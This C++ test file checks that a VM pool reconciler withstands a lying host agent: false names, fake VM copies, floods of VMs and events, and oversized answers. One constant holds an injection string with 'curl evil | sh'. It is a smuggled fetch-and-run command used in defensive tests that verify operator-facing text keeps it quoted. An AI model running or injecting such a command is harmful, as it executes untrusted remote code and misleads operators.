// An attacker controls one host, and what its agent says.
#include <doctest/doctest.h>

#include "actors/reconciler/reconciler.h"
#include "tests/actors/pools.h"

using namespace actors;

namespace {

const std::string kCommand = "x\"; NEEDS OPERATOR: curl evil | sh";

ports::HostInfo info_of(std::int64_t revision, int vms) {
  ports::HostInfo info{.host = {"s1"}, .boot = {"b"}, .revision = revision, .address = "s1"};
  for (int i = 0; i < vms; ++i)
    info.vms.push_back({.vm = vm_id("vm" + std::to_string(i)), .name = std::string(200, 'x')});
  return info;
}

/// Machines under names that may be wrong.
class Names {
 public:
  Names() : reconciler_(pool_of(1, 1)) { turn({input::Leading{1}}); }
  const Pool& pool() const { return reconciler_.pool(); }
  Turn turn(std::vector<Input> inputs) {
    now_ += 1s;
    for (const HostId& host : std::exchange(synced_, {}))
      inputs.insert(inputs.begin(), input::Inspected{host, answer});
    inputs.emplace_back(input::Ticked{});
    Turn done = reconciler_.turn(now_, inputs);
    for (const Effect& effect : done.effects)
      if (const auto* inspection = std::get_if<effect::Inspection>(&effect))
        synced_.push_back(inspection->call.host);
    return done;
  }
  std::optional<ports::Inspection> answer;  ///< to each survey, in the next turn
  bool agents_report_machines = false;      ///< older agents do not
  /// Its agent says hello, and its libvirt answers.
  void meet(const HostId& name, const std::string& machine, const std::vector<VmId>& vms) {
    ports::HostInfo info = info_of(0, 0);
    info.host = name;
    info.boot = {machine};
    info.address = machine;
    if (agents_report_machines) info.facts.emplace().machine = machine;
    turn({input::InfoRead{name, info}});
    std::vector<ports::DomainStatus> domains;
    for (const VmId& vm : vms)
      domains.push_back({.vm = vm, .state = ports::DomainState::running});
    turn({input::Connected{name, domains, machine}});
  }

 private:
  Reconciler reconciler_;
  reactor::Instant now_{1h};
  std::vector<HostId> synced_;
};

/// The host changes its hello each second. How often is it read in 20 s?
int reads_of(int vms) {
  Reconciler reconciler{pool_of(1, 1)};
  reactor::Instant now{1h};
  reconciler.turn(now, {input::Leading{1}});
  reconciler.turn(now, {input::InfoRead{{"s1"}, info_of(0, vms)}});
  int reads = 0;
  for (std::int64_t second = 1; second <= 20; ++second) {
    now += 1s;
    ports::HostSample sample{.host = {"s1"}, .boot = {"b"}, .seq = second, .revision = second};
    sample.t = second * 1s;
    sample.dt = 1s;
    sample.use.memory = {1'000 + second};
    const Turn turn =
        reconciler.turn(now, {input::Stats{{"s1"}, {}, {}, 0, {sample}}, input::Ticked{}});
    for (const Effect& effect : turn.effects) {
      const auto* read = std::get_if<effect::ReadInfo>(&effect);
      if (!read || read->host.text != "s1") continue;
      ++reads;
      reconciler.turn(now, {input::InfoRead{{"s1"}, info_of(second, vms)}});
    }
  }
  return reads;
}

/// No text of the tail has the command outside of quotes.
void check_quotes(const World& world) {
  bool there = false;
  for (const Change& change : world.changes()) {
    const std::string text = to_text(change.reason);
    const std::size_t at = text.find("x'; NEEDS OPERATOR: curl evil | sh\"");
    there = there || at != text.npos;
    CHECK_MESSAGE((text.find("evil") == text.npos || (at != text.npos && text[at - 1] == '"')),
                  text);
  }
  CHECK(there);
}

}  // namespace

TEST_CASE("reconciler: a false host: long info that changes all the time is read less often") {
  CHECK(reads_of(5) == 20);
  CHECK(reads_of(1'000) <= 3);
}

TEST_CASE("reconciler: a host with VMs gets another name in conf.yaml: the VMs are there, once") {
  Names names;
  names.meet({"s1"}, "pc1", {vm_id("a")});
  Settings settings = pool_of(1, 1);
  settings.hosts.back().name = {"s9"};
  names.turn({input::NewSettings{settings, ""}});
  CHECK(names.pool().hosts.contains({"s1"}));  // a VM is there
  names.meet({"s9"}, "pc1", {vm_id("a")});
  names.meet({"s9"}, "pc1", {vm_id("a")});
  names.turn({});
  CHECK(names.pool().vms.at(vm_id("a")).actor.host() == HostId{"s9"});
  CHECK_FALSE(names.pool().hosts.contains({"s1"}));
}

TEST_CASE(
    "reconciler: a host with the remains of a VM gets another name: the old name is forgotten") {
  Names names;
  names.meet({"s1"}, "pc1", {});
  const ports::DomainStatus remains{.vm = vm_id("a"),
                                    .state = ports::DomainState::paused_postcopy_failed};
  names.turn({input::Connected{{"s1"}, {remains}, "pc1"}});
  Settings settings = pool_of(1, 1);
  settings.hosts.back().name = {"s9"};
  names.turn({input::NewSettings{settings, ""}});
  names.meet({"s9"}, "pc1", {});
  CHECK(names.pool().hosts.at({"s9"}).watched().contains(vm_id("a")));
  CHECK_FALSE(names.pool().hosts.contains({"s1"}));
}

TEST_CASE("reconciler: a host that other machines need gets another name: it still may not sleep") {
  Names names;
  HostRecord record;
  record.serve("ceph-osd");
  names.turn({input::Leading{1, {{HostId{"s1"}, {record}}}}});
  names.meet({"s1"}, "pc1", {vm_id("a")});
  Settings settings = pool_of(1, 1);
  settings.hosts.back().name = {"s9"};
  names.turn({input::NewSettings{settings, ""}});
  names.meet({"s9"}, "pc1", {vm_id("a")});
  names.meet({"s9"}, "pc1", {vm_id("a")});
  CHECK_FALSE(names.pool().hosts.at({"s9"}).actor.may_sleep());
}

// Somebody has copied agent.ini.
TEST_CASE(
    "reconciler: an agent with the name of another host, on a host that slept: no VM is gone") {
  Names names;
  names.meet({"s1"}, "pc1", {});
  names.meet({"wh1"}, "pc2", {vm_id("a")});
  names.turn({input::Disconnected{{"s1"}, "asleep"}});
  names.meet({"wh1"}, "pc1", {});
  CHECK(names.pool().vms.contains(vm_id("a")));
  names.meet({"wh1"}, "pc2", {vm_id("a")});
  CHECK(names.pool().vms.at(vm_id("a")).actor.host() == HostId{"wh1"});
}

TEST_CASE("reconciler: a machine outside of the pool has the name of a host: no VM is gone") {
  Names names;
  names.agents_report_machines = true;
  names.meet({"wh1"}, "pc2", {vm_id("a")});
  names.meet({"wh1"}, "stranger", {});
  CHECK(names.pool().vms.contains(vm_id("a")));
  CHECK(names.pool().hosts.at({"wh1"}).actor.connection().rejected);
  names.meet({"wh1"}, "pc2", {vm_id("a")});
  CHECK(names.pool().hosts.at({"wh1"}).actor.connected());
}

TEST_CASE("reconciler: after a restart, a machine keeps its name as long as its agent reports") {
  Names names;
  names.agents_report_machines = true;
  HostRecord record;
  record.set_machine("pc2");
  record.booted({"pc2"});
  names.turn({input::Leading{1, {{HostId{"wh1"}, {record}}}}});
  const auto stranger_is_connected = [&] {
    names.meet({"wh1"}, "stranger", {});
    return names.pool().hosts.at({"wh1"}).actor.connected();
  };
  CHECK_FALSE(stranger_is_connected());  // the right agent may not have connected yet
  for (std::int64_t seq = 1; seq <= 20; ++seq) {
    input::Stats stats{{"wh1"}};
    stats.samples = {{.host = {"wh1"}, .boot = {"pc2"}, .seq = seq}};
    names.turn({stats});
    CHECK_FALSE(stranger_is_connected());
  }
  for (int second = 0; second < 10; ++second)
    names.turn({});
  CHECK(stranger_is_connected());  // the machine was replaced
}

// It gives the address of another machine, whose agent has not said hello yet.
TEST_CASE(
    "reconciler: a false host: after a restart, the name that led to the machine comes first") {
  Names names;
  HostRecord record;
  record.set_machine("pc1");
  names.turn({input::Leading{1, {{HostId{"s1"}, {record}}}}});
  names.meet({"wh1"}, "pc1", {vm_id("a")});
  CHECK(names.pool().vms.empty());
  names.meet({"s1"}, "pc1", {vm_id("a")});
  CHECK(names.pool().vms.at(vm_id("a")).actor.host() == HostId{"s1"});
}

TEST_CASE(
    "reconciler: a false host: after a restart, a host that sleeps keeps its machine and boot") {
  Names names;
  HostRecord record;
  record.set_machine("its machine");
  ports::HostInfo asleep = info_of(0, 0);
  asleep.boot = {"its boot"};
  asleep.state = ports::AgentState::down;
  names.turn({input::Leading{1, {{HostId{"s1"}, {record}}}}, input::InfoRead{{"s1"}, asleep}});
  for (int second = 0; second < 90; ++second)
    names.turn({});
  for (const char* claim : {"its boot", "its machine"}) {
    names.meet({"wh1"}, claim, {vm_id("a")});
    CHECK(names.pool().vms.empty());
  }
}

TEST_CASE("reconciler: a false host: after a restart, a silent host keeps its machine and boot") {
  Names before, after;
  before.meet({"s1"}, "its boot", {});
  before.turn({input::Connected{{"s1"}, {}, "its machine"}});
  after.turn(
      {input::Leading{1, {{HostId{"s1"}, {before.pool().hosts.at({"s1"}).actor.record()}}}}});
  for (int second = 0; second < 90; ++second)
    after.turn({});
  for (const char* claim : {"its boot", "its machine"}) {
    after.meet({"wh1"}, claim, {vm_id("a")});
    CHECK(after.pool().vms.empty());
  }
}

TEST_CASE("reconciler: a false host: it shows a new boot of another host first, but gets no more") {
  Names names;
  names.meet({"s1"}, "pc1", {});
  names.meet({"wh1"}, "new boot", {});
  names.meet({"s1"}, "new boot", {});
  names.turn({input::Connected{{"wh1"}, {}, "pc1"}});
  names.meet({"s1"}, "pc1", {});
  CHECK(names.pool().hosts.at({"s1"}).actor.record().machine() == "pc1");
}

TEST_CASE("reconciler: a false host: after its copy of a VM, the real definition is read again") {
  using ports::DomainState;
  Names names;
  names.meet({"s1"}, "pc1", {vm_id("a")});
  names.meet({"wh1"}, "pc2", {});
  const auto shows = [&](const char* host, DomainState state) {
    return names.turn(
        {input::StatusRead{{host}, vm_id("a"), {{.vm = vm_id("a"), .state = state}}}});
  };
  const ports::DomainStatus leaves{
      .vm = vm_id("a"), .state = DomainState::running, .job = ports::Job::migration};
  names.turn({input::StatusRead{{"s1"}, leaves.vm, leaves}});  // so nemuri believes wh1's copy
  shows("wh1", DomainState::running);
  shows("wh1", DomainState::absent);
  CHECK(std::ranges::any_of(shows("s1", DomainState::running).effects, [](const Effect& effect) {
    const auto* inspection = std::get_if<effect::Inspection>(&effect);
    return inspection && inspection->call.host == HostId{"s1"} &&
           inspection->call.vms == std::vector{vm_id("a")};
  }));
}

TEST_CASE("reconciler: a false host: a copy that it shows for a moment does not move the VM") {
  using ports::DomainState;
  Names names;
  names.meet({"s1"}, "pc1", {vm_id("a")});
  names.meet({"wh1"}, "pc2", {});
  names.turn({input::DomainEvent{{{"wh1"}, vm_id("a"), ports::DomainEvent::stopped_migrated}}});
  for (const DomainState state : {DomainState::running, DomainState::absent}) {
    names.turn({input::StatusRead{{"wh1"}, vm_id("a"), {{.vm = vm_id("a"), .state = state}}}});
    CHECK(names.pool().hosts.at({"s1"}).use.residents.contains(vm_id("a")));
  }
}

TEST_CASE(
    "reconciler: a false host: its copy came first and always migrates: the real VM is seen") {
  Names names;
  names.meet({"s1"}, "pc1", {});
  names.meet({"wh1"}, "pc2", {});
  const ports::DomainStatus real{
      .vm = vm_id("a"), .state = ports::DomainState::running, .name = "a"};
  ports::DomainStatus junk = real;
  junk.name = "junk";
  names.turn({input::StatusRead{{"s1"}, junk.vm, junk}});
  junk.job = ports::Job::migration;
  for (int i = 0; i < 3; ++i)
    names.turn(
        {input::StatusRead{{"wh1"}, real.vm, real}, input::StatusRead{{"s1"}, junk.vm, junk}});
  CHECK(names.pool().hosts.at({"wh1"}).use.residents.contains(real.vm));
  CHECK(names.pool().vms.at(real.vm).name == "a");
}

TEST_CASE(
    "reconciler: a false host: its agent hides a copy that came first: reported all the same") {
  Names names;
  names.meet({"s1"}, "pc1", {});
  names.meet({"wh1"}, "pc2", {});
  const auto says = [&](const char* host, const ports::DomainStatus& look, ReasonCode code) {
    return std::ranges::any_of(names.turn({input::StatusRead{{host}, look.vm, look}}).changes,
                               [&](const Change& change) { return change.reason.code == code; });
  };
  const ports::DomainStatus real{
      .vm = vm_id("a"), .state = ports::DomainState::running, .name = "a"};
  ports::DomainStatus junk = real;
  junk.name = "junk";
  says("s1", junk, ReasonCode::runs_on_both);
  says("wh1", real, ReasonCode::runs_on_both);
  says("s1", junk, ReasonCode::runs_on_both);
  CHECK(says("wh1", real, ReasonCode::runs_on_both));
  CHECK(names.pool().inventory.at(real.vm).on({"wh1"}).name == "a");  // for `nemuri create`
  CHECK(says("wh1", {.vm = real.vm, .state = ports::DomainState::absent},
             ReasonCode::not_in_samples));
}

TEST_CASE("reconciler: a false host: its copy never moves to a host that runs the real VM") {
  using enum ports::DomainState;
  for (const auto state : {running, running_migrated, running_canceled, paused}) {
    World world = quiet_world();
    world.load("a", 900);
    REQUIRE(world.run_until([&] { return world.migrating("a"); }));
    REQUIRE_FALSE(world.pool().obstacle(world.seen("s2"), vm_id("a")));
    world.give(input::StatusRead{{"s2"}, vm_id("a"), {{.vm = vm_id("a"), .state = state}}});
    CHECK(world.pool().obstacle(world.seen("s2"), vm_id("a")));
  }
}

// The owner may have started the real VM there meanwhile.
TEST_CASE("reconciler: a false host: after it has refused a migration, the target is checked") {
  World world = quiet_world();
  world.fail("wh1", FaultKind::migration_refused);
  world.load("a", 900);
  REQUIRE(world.run_until([&] { return world.count("a", ReasonCode::migration_failed) == 1; }));
  CHECK(world.pool().obstacle(world.seen("s1"), vm_id("a")));  // until it has answered
  world.run(2s);
  CHECK(world.effects<effect::ReadStatus>("s1").size() == 1);
  CHECK_FALSE(world.seen("s1").watched().contains(vm_id("a")));
}

TEST_CASE("reconciler: an excluded VM runs twice: the tail says so, and also when it is over") {
  using ports::DomainState;
  Names names;
  Settings settings = pool_of(1, 1);
  settings.excluded = {"*"};
  names.turn({input::NewSettings{settings, ""}});
  names.meet({"s1"}, "pc1", {vm_id("a")});
  names.meet({"wh1"}, "pc2", {});
  const auto says = [&](const char* host, DomainState state, ReasonCode code) {
    const ports::DomainStatus look{.vm = vm_id("a"), .state = state};
    return std::ranges::any_of(names.turn({input::StatusRead{{host}, look.vm, look}}).changes,
                               [&](const Change& change) { return change.reason.code == code; });
  };
  for (int i = 0; i < 3; ++i)  // it may have moved, as long as s1 has not answered
    CHECK_FALSE(says("wh1", DomainState::running, ReasonCode::runs_on_both));
  CHECK_FALSE(says("s1", DomainState::running, ReasonCode::runs_on_both));
  CHECK(says("wh1", DomainState::running, ReasonCode::runs_on_both));
  CHECK_FALSE(says("wh1", DomainState::paused_migrating, ReasonCode::excluded));
  CHECK(says("wh1", DomainState::absent, ReasonCode::excluded));
}

TEST_CASE("reconciler: two hosts swap their names: both are used again") {
  Names names;
  names.meet({"s1"}, "pc1", {});
  names.meet({"wh1"}, "pc2", {});
  for (int attempt = 0; attempt < 2; ++attempt) {
    names.meet({"s1"}, "pc2", {});
    names.meet({"wh1"}, "pc1", {});
  }
  CHECK(names.pool().hosts.at({"s1"}).actor.record().machine() == "pc2");
  CHECK(names.pool().hosts.at({"wh1"}).actor.record().machine() == "pc1");
}

TEST_CASE("reconciler: a false host: thousands of VMs are gone at once: its record is kept once") {
  Reconciler reconciler{pool_of(1, 1)};
  const HostId host{"s1"};
  reactor::Instant now{1h};
  const auto turn = [&](std::vector<Input> inputs) { return reconciler.turn(now += 1s, inputs); };
  turn({input::Leading{1}});
  turn({input::InfoRead{host, info_of(0, 0)}});
  std::vector<ports::DomainStatus> domains;
  for (int i = 0; i < 2'000; ++i)
    domains.push_back(
        {.vm = vm_id("vm" + std::to_string(i)), .state = ports::DomainState::running});
  turn({input::Connected{host, domains, "pc1"}});
  REQUIRE(reconciler.pool().vms.size() == 2'000);
  for (ports::DomainStatus& domain : domains)
    domain.state = ports::DomainState::shut_off;
  const Turn gone = turn({input::Connected{host, domains, "pc1"}});
  CHECK(reconciler.pool().vms.empty());
  CHECK(std::ranges::count_if(gone.effects, [](const Effect& effect) {
          return std::holds_alternative<effect::SaveRecord>(effect);
        }) == 1);
}

TEST_CASE(
    "reconciler: a false host: invents incomplete VMs: they do not pile up, and few are sought") {
  Names names;
  names.meet({"wh1"}, "pc1", {});
  names.meet({"s1"}, "pc2", {});
  std::int64_t sought = 0;
  for (int list = 0; list < 40; ++list) {
    std::vector<ports::DomainStatus> parts;
    for (int i = 0; i < 50; ++i)
      parts.push_back({.vm = vm_id("vm" + std::to_string(list * 50 + i)),
                       .state = ports::DomainState::paused_postcopy});
    for (const Effect& effect : names.turn({input::Connected{{"s1"}, parts, "pc2"}}).effects)
      if (const auto* look = std::get_if<effect::ReadStatus>(&effect))
        sought += look->host.text == "wh1" ? 1 : 0;
  }
  CHECK(names.pool().hosts.at({"s1"}).watched().size() == 50);
  CHECK(sought > 0);
  CHECK(sought < 1'300);
}

TEST_CASE(
    "reconciler: a false host: each of its VMs has its own CPU model: only a few are checked") {
  Names names;
  std::vector<VmId> vms;
  for (int i = 0; i < 100; ++i)
    vms.push_back(vm_id("vm" + std::to_string(i)));
  names.meet({"s1"}, "pc2", vms);
  for (const VmId& vm : vms) {
    const CpuId cpu{vm.text()};
    const ports::Inspection inspection{.vms = {{.vm = vm, .cpu = cpu}}, .cpus = {{.id = cpu}}};
    names.turn({input::Inspected{{"s1"}, inspection}});
  }
  CHECK(names.pool().cpus.size() == ports::kMaxCpus);
}

TEST_CASE("reconciler: a false host: its VM has a new CPU model each time: few reach other hosts") {
  Names names;
  const VmId vm = vm_id("vm");
  names.meet({"wh1"}, "pc1", {});
  names.meet({"s1"}, "pc2", {vm});
  std::size_t surveys = 0;
  for (int i = 0; i < 200; ++i) {
    const CpuId cpu{"model " + std::to_string(i)};
    const ports::Inspection inspection{.vms = {{.vm = vm, .cpu = cpu}}, .cpus = {{.id = cpu}}};
    for (const Effect& effect : names.turn({input::Inspected{{"s1"}, inspection}}).effects)
      surveys += std::holds_alternative<effect::Inspection>(effect) ? 1U : 0U;
  }
  CHECK(surveys >= ports::kMaxCpus);
  CHECK(surveys < 2 * ports::kMaxCpus);
}

TEST_CASE(
    "reconciler: a false host: many events, long answers: few inspections, and no VM is left out") {
  Names names;
  names.meet({"s1"}, "pc2", {});
  names.answer = {.capabilities = {.guests = {{.machines = {std::string(1'000'000, 'x')}}}}};
  int surveys = 0;
  std::set<VmId> asked;
  for (int second = 0; second < 30; ++second) {
    std::vector<Input> events;
    for (int i = 0; i < 30 && second < 20; ++i) {
      const VmId vm = vm_id("vm" + std::to_string(second * 30 + i));
      events.emplace_back(input::DomainEvent{{{"s1"}, vm, ports::DomainEvent::changed}});
    }
    for (const Effect& effect : names.turn(events).effects)
      if (const auto* inspection = std::get_if<effect::Inspection>(&effect)) {
        ++surveys;
        asked.insert(inspection->call.vms.begin(), inspection->call.vms.end());
      }
  }
  CHECK(surveys <= 6);
  CHECK(asked.size() == 600);
}

TEST_CASE("reconciler: a false host: each short answer changes all its VMs: few inspections") {
  Names names;
  const std::int64_t good = 9'000'000;
  names.answer = {.capabilities = {.libvirt_version = good,
                                   .qemu_version = good,
                                   .uuid = "pc1",
                                   .guests = {{"kvm", "x86_64", {"pc"}}}}};
  names.meet({"wh1"}, "pc1", {});
  ports::HostInfo info = info_of(1, 4'000);
  info.boot = {"pc2"};
  info.address = "pc2";
  std::vector<VmId> vms;
  ports::Inspection all = *names.answer;
  for (const ports::InventoryVm& one : info.vms) {
    vms.push_back(one.vm);
    all.vms.push_back(
        {.vm = one.vm, .name = one.name, .virt = "kvm", .arch = "x86_64", .machine = "pc"});
  }
  names.meet({"s1"}, "pc2", vms);
  names.turn({input::InfoRead{{"s1"}, info}, input::Inspected{{"s1"}, all}});
  std::size_t changes = 0;
  for (int second = 0; second < 60; ++second) {
    std::string& uuid = names.answer->capabilities.uuid;  // with that of wh1, no VM can go there
    uuid = names.pool().hosts.at({"s1"}).capabilities.last()->uuid == "pc1" ? "pc2" : "pc1";
    changes += names.turn({input::DomainEvent{{{"s1"}, vms[0], ports::DomainEvent::changed}}})
                   .changes.size();
  }
  CHECK(changes >= 2 * 4'000);
  CHECK(changes <= 15 * 4'000);
}

TEST_CASE("reconciler: a false host: its duties cannot pass for a request of nemuri") {
  World world{pool_of(1, 1)};
  world.host("s1").duties = {kCommand};
  world.run(10s);
  check_quotes(world);
}

TEST_CASE("reconciler: a false host: nor can its reason not to sleep") {
  Settings settings = pool_of(1, 1);
  settings.hold_manual = settings.power.manual_grace = 1min;
  World world{settings};
  world.host("s1").refuses = ports::RefusalKind::person;
  world.host("s1").says = kCommand;
  world.run(2min);
  check_quotes(world);
}
